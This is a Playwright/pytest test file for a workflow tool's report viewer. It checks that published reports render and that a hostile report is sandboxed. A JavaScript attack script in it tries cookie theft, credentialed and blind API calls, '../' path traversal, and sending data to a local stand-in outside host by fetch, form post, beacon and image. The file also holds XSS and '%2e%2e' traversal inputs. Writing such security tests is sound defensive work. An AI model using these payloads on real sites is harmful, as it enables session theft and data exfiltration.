"""Reports in HTML, PDF and Markdown are shown, and a hostile one reaches nothing but its own files."""

from __future__ import annotations

import asyncio
import shlex
from collections.abc import AsyncIterator, Mapping
from contextlib import asynccontextmanager
from pathlib import Path
from typing import NamedTuple

import httpx
import pytest
from playwright.async_api import ConsoleMessage, Frame, Page, expect

from tests.support.browser import BrowserProblems, find_axe_violations
from tests.support.page_scenarios import list_texts, wait_for_run
from tests.support.users import bearer, create_user
from tests.support.waiting import wait_until
from tests.support.web_ui import UiServer, write_report
from warrener.db.store import open_store

PLOT = '<svg xmlns="http://www.w3.org/2000/svg" width="9" height="9"/>'
SITE = {
    "site/index.html": """<!doctype html><link rel="stylesheet" href="lib/style.css"><h1>Quality</h1>
        <img src="../figures/my%20plot.svg" alt="Plot"><p id="count"></p><a href="more/">More</a>
        <script type="module" src="lib/main.js"></script>""",
    "site/lib/style.css": "h1 { color: rgb(1, 2, 3) }",
    "site/lib/main.js": """localStorage.setItem("count", eval(await (await fetch("data.json")).text()));
        count.textContent = `${localStorage.getItem("count")} ${document.compatMode}`;""",
    "site/data.json": "42",
    "site/more/index.html": "<h1>Second page</h1>",
    "figures/my plot.svg": PLOT,
}
MARKDOWN = """\
# Findings

| sample | reads |
|---|--:|
| A | 7 |

![Plot](plot.svg) ![Tracker](http://127.0.0.1:1/a.png) [the paper](paper.pdf) [bad](javascript:alert(1))

<script>alert(1)</script>
"""
PDF = """\
%PDF-1.4
1 0 obj <</Type /Catalog /Pages 2 0 R>> endobj
2 0 obj <</Type /Pages /Kids [3 0 R] /Count 1>> endobj
3 0 obj <</Type /Page /Parent 2 0 R /MediaBox [0 0 200 200]>> endobj
trailer <</Root 1 0 R>>
"""
ATTACKS = """async ({gateway, outside, run}) => {
    const load = (tag, src) => new Promise((onload, onerror) => {
        document.body.append(Object.assign(document.createElement(tag), {src, onload, onerror}));
    });
    const read = async (url, options) => { if (!(await fetch(url, options)).ok) throw new Error(); };
    const attacks = {
        "own file": () => read("data.txt"),
        "cookies": () => Object.getOwnPropertyDescriptor(Document.prototype, "cookie").get.call(document),
        "storage": () => indexedDB.open("a"),
        "API": () => read(`${gateway}/api/v1/runs`, {credentials: "include"}),
        "blind API": () => fetch(`${gateway}/api/v1/runs/${run}/rerun`, {method: "POST", mode: "no-cors"}),
        "other file": () => read("../private.txt"),
        "other image": () => load("img", `${gateway}/runs/${run}/content?path=private.svg`),
        "outside fetch": () => fetch(outside, {mode: "no-cors"}),
        "outside script": () => load("script", outside),
        "window": () => open(outside).closed,
    };
    if (top !== window) {
        attacks["page"] = () => parent.document.title;
        attacks["top navigation"] = () => { top.location = outside; };
    }
    const succeeded = [];
    for (const [name, attack] of Object.entries(attacks)) {
        try { await attack(); succeeded.push(name); } catch {}
    }
    const form = Object.assign(document.createElement("form"), {action: outside, method: "post"});
    document.body.append(form);
    form.submit();
    navigator.sendBeacon(outside);
    new Image().src = outside;
    return succeeded;
}"""
HOSTILE = {
    "out/report.html": "<h1>Hostile</h1>",
    "out/data.txt": "own",
    "private.txt": "private",
    "private.svg": PLOT,
}


class OutsideSite(NamedTuple):
    """Another site, and the first lines of the requests that it has received."""

    url: str
    requests: list[bytes]


@asynccontextmanager
async def serve_outside_site() -> AsyncIterator[OutsideSite]:
    requests: list[bytes] = []

    async def respond(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        if line := await reader.readline():
            requests.append(line)
            writer.write(b"HTTP/1.0 200 OK\r\nContent-Type: text/javascript\r\n\r\n")
        writer.close()

    server = await asyncio.start_server(respond, "127.0.0.1")
    try:
        yield OutsideSite(f"http://127.0.0.1:{server.sockets[0].getsockname()[1]}/", requests)
    finally:
        server.close()


async def run_workflow(server: UiServer, directory: Path, files: Mapping[str, str], publish: list[str]) -> str:
    """Run a workflow that writes some files, and return the ID of its run."""
    commands = [f"printf %s {shlex.quote(text)} > {shlex.quote(path)}" for path, text in files.items()]
    workflow = {"workflow": "w", "tasks": {"write": {"shell": "\n".join(commands), "outputs": [*files]}}}
    publishing = {"publish": publish, "directory": str(directory)} if publish else {}
    run = (await server.client.submit(workflow | publishing)).id
    await wait_for_run(server.client, run, "succeeded")
    return run


def is_blocked_navigation(message: ConsoleMessage) -> bool:
    return "frame-src" in message.text


async def get_report_frame(page: Page) -> Frame:
    await expect(page.frame_locator("iframe").locator("h1")).to_be_visible()
    return page.main_frame.child_frames[0]


@pytest.fixture
def ui_options() -> dict[str, bool]:
    return {"trust_workflow_directories": True}


@pytest.mark.nginx
@pytest.mark.usefixtures("nginx")
async def test_run_page_shows_a_report_of_several_files(page: Page, ui_server: UiServer, tmp_path: Path):
    run = await run_workflow(ui_server, tmp_path, SITE, publish=[*SITE])
    await page.goto(f"runs/{run}")
    report = page.frame_locator("#run-report iframe")
    await expect(report.locator("h1")).to_have_css("color", "rgb(1, 2, 3)")
    await expect(report.get_by_alt_text("Plot")).to_have_js_property("naturalWidth", 9)
    await expect(report.locator("#count")).to_have_text("42 CSS1Compat")
    await report.get_by_role("link", name="More").click()
    await expect(report.locator("h1")).to_have_text("Second page")


async def test_markdown_is_rendered_and_pdf_opens_in_the_viewer(page: Page, ui_server: UiServer, tmp_path: Path):
    files = {"paper.pdf": PDF, "plot.svg": PLOT, "report.md": MARKDOWN}
    run = await run_workflow(ui_server, tmp_path, files, publish=[*files])
    await page.goto(f"runs/{run}")
    report = page.locator("#run-report .markdown")
    await expect(report.locator("td")).to_have_text(["A", "7"])
    await expect(report.locator("img")).to_have_js_property("naturalWidth", 9)
    await expect(report.locator("a[href]")).to_have_text(["the paper"])
    await expect(report).to_contain_text("<script>alert(1)</script>")
    assert await find_axe_violations(page) == []

    await report.get_by_role("link", name="the paper").click()

    async def list_frame_urls() -> list[str]:
        return [frame.url for frame in page.frames]

    await wait_until(list_frame_urls, lambda urls: any(url.startswith("chrome-extension:") for url in urls))


@pytest.mark.parametrize("publish", [["out/report.html", "out/data.txt"], []], ids=["published", "unpublished"])
async def test_hostile_report_reaches_only_its_own_files(
    page: Page,
    ui_server: UiServer,
    tmp_path: Path,
    problems: BrowserProblems,
    *,
    monkeypatch: pytest.MonkeyPatch,
    publish: list[str],
):
    problems.allow("^console", "^request failed", "^HTTP 404: GET .*/private.txt")
    run = await run_workflow(ui_server, tmp_path, HOSTILE, publish)
    address = f"{ui_server.url}/runs/{run}/file?path=out%2Freport.html"
    async with serve_outside_site() as outside:
        await page.goto(address)
        report = await get_report_frame(page)
        report_url = report.url
        places = {"gateway": ui_server.url, "outside": outside.url, "run": run}
        assert await report.evaluate(ATTACKS, places) == ["own file"]
        async with page.expect_console_message(is_blocked_navigation):
            await report.evaluate("(url) => { location = url; }", outside.url)
        assert page.url == address

        # In its own tab, the report gets the same frame.
        await page.goto(report_url)
        assert page.url == address

        # Over plain HTTP, a browser does not say that it opens a tab. The sandbox holds there too.
        monkeypatch.setattr("warrener_services.gateway.web.pages.files._is_opened_in_tab", lambda _request: False)
        await page.goto(report_url)
        assert await page.evaluate(ATTACKS, places) == ["own file"]
        assert outside.requests == []


async def test_report_code_is_limited_to_its_run_and_its_viewer(ui_server: UiServer, tmp_path: Path):
    run = await run_workflow(ui_server, tmp_path, HOSTILE, publish=[])
    other_run = await run_workflow(ui_server, tmp_path, HOSTILE, publish=[])
    async with open_store(ui_server.settings.store_url) as store:
        viewer = bearer(await create_user(store, "vera", {"default": "viewer"}))
    async with httpx.AsyncClient(base_url=ui_server.url, trust_env=False) as http:
        redirect = await http.get(f"/runs/{run}/content?path=out/report.html", headers=viewer)
        url = redirect.headers["location"]
        code = url.split("/")[4]
        assert (await http.get(url)).text.endswith("<h1>Hostile</h1>")
        forged = [
            url.replace(run, other_run),
            url.replace("/1/", "/0/").replace("out/report.html", "private.txt"),
            url.replace("report.html", "%2e%2e/private.txt"),
            url.replace(code, "0" * 32),
        ]
        assert [(await http.get(one)).status_code for one in forged] == [404] * 4
        login = await http.post("/login", json={"code": code}, headers={"Origin": ui_server.url})
        assert login.status_code == 403

        (await ui_server.http.delete("/api/v1/projects/default/members/user/vera")).raise_for_status()
        assert (await http.get(url)).status_code == 404


async def test_workflow_page_compares_the_results_of_its_runs(page: Page, ui_server: UiServer, tmp_path: Path):
    command = """
        printf '{"loss": %d}' {{ (params.rate - 9) * (params.rate - 9) }} > "$WARRENER_OUTPUT"
        echo '<h1>Fit</h1>' > fit.html
    """
    workflow = {
        "workflow": "w",
        "directory": str(tmp_path),
        "params": {"rate": {"type": "integer", "default": 10}, "threads": 4},
        "tasks": {"fit": {"shell": command, "outputs": ["fit.html"]}},
        "publish": ["fit.html"],
    }
    for params, owner in (({"rate": 5}, "ada"), ({}, "ada"), ({"rate": 12}, "bob")):
        run = (await ui_server.client.submit(workflow, params=params, owner=owner)).id
        await wait_for_run(ui_server.client, run, "succeeded")
    for view in ("graph", "tasks", "timeline", "results"):
        run_page = await ui_server.fetch(f"/runs/{run}?view={view}")
        assert "warrener.publish" not in str(run_page.select(".timeline-row, table, svg"))
    assert list_texts(await ui_server.fetch("/workflows/w?view=grid"), "th.step") == ["fit"]

    await page.goto("workflows/w")
    await page.get_by_role("link", name="Results").click()
    await page.get_by_label("Sort by fit.loss, ascending").click()
    await expect(page.locator("#result-rows .mono")).to_have_text(
        ["ada", "10", "1", "bob", "12", "9", "ada", "5", "16"]
    )
    assert await find_axe_violations(page) == []
    await page.get_by_role("link", name="fit.html").first.click()
    await expect(page.frame_locator("iframe").locator("h1")).to_have_text("Fit")


@pytest.mark.parametrize("ui_options", [{}])
async def test_results_of_an_uploaded_workflow_are_shown_and_written(page: Page, ui_server: UiServer, tmp_path: Path):
    (project := tmp_path / "project").mkdir()
    (project / "title.txt").write_text("<h1>Uploaded</h1>")
    workflow = "workflow: w\npublish: [a.html]\ntasks: {write: {shell: cp title.txt a.html, outputs: [a.html]}}"
    (project / "w.yaml").write_text(workflow)
    # The job worker's roots decide whether the directory is uploaded.
    await wait_until(ui_server.client.list_workers, lambda workers: any(one.kind == "job" for one in workers))
    await ui_server.client.deploy(project / "w.yaml")
    run = (await ui_server.client.trigger("w")).id
    await wait_for_run(ui_server.client, run, "succeeded")
    assert "result_list" in (await ui_server.client.get_task(run, "warrener.publish")).output
    await write_report(ui_server, run, tmp_path / "shared.html")
    for address in (f"runs/{run}", (tmp_path / "shared.html").as_uri()):
        await page.goto(address)
        await expect(page.frame_locator("iframe").locator("h1")).to_have_text("Uploaded")


async def test_written_report_has_the_results_and_confines_them(
    page: Page, ui_server: UiServer, tmp_path: Path, problems: BrowserProblems, monkeypatch: pytest.MonkeyPatch
):
    problems.allow("^console", "^request failed")
    monkeypatch.setattr("warrener_services.gateway.web.embedded_results.MAX_EMBEDDED_BYTES", 2_000)
    html = """<!doctype html><link rel="stylesheet" href="lib/style.css"><script src=lib/main.js defer></script>
        <h1 id="title"></h1><img src="plot.svg" alt="Plot"><a href="#title">Top</a>"""
    files = {
        "index.html": html,
        "lib/style.css": "h1 { color: rgb(1, 2, 3) }",
        "lib/main.js": "title.textContent = localStorage.getItem('title') ?? 42",
        "plot.svg": PLOT,
        "notes.md": MARKDOWN,
        "counts.csv": "gene,count\nBRCA1,3\n",
        "large.txt": "x" * 2_000,
    }
    run = await run_workflow(ui_server, tmp_path, files, publish=[*files])
    file = tmp_path / "shared.html"
    await write_report(ui_server, run, file)
    await page.goto(file.as_uri())
    report = await get_report_frame(page)
    await report.get_by_role("link", name="Top").click()
    await expect(report.locator("h1")).to_have_text("42")
    await expect(report.locator("h1")).to_have_css("color", "rgb(1, 2, 3)")
    await expect(report.locator("img")).to_have_js_property("naturalWidth", 9)
    await expect(page.locator(".markdown img")).to_have_js_property("naturalWidth", 9)
    await expect(page.locator(".data td")).to_have_text(["BRCA1", "3"])
    await expect(page.get_by_role("row", name="large.txt")).to_contain_text("Not included")
    async with page.expect_download() as download:
        await page.get_by_role("row", name="counts.csv").get_by_role("link").click()
    assert (await (await download.value).path()).read_text() == files["counts.csv"]

    async with serve_outside_site() as outside:
        assert await report.evaluate(ATTACKS, {"gateway": ui_server.url, "outside": outside.url, "run": run}) == []
        async with page.expect_console_message(is_blocked_navigation):
            await report.evaluate("(url) => { location = url; }", outside.url)
        assert outside.requests == []

    await write_report(ui_server, run, file, "--no-results")
    assert "BRCA1" not in file.read_text()
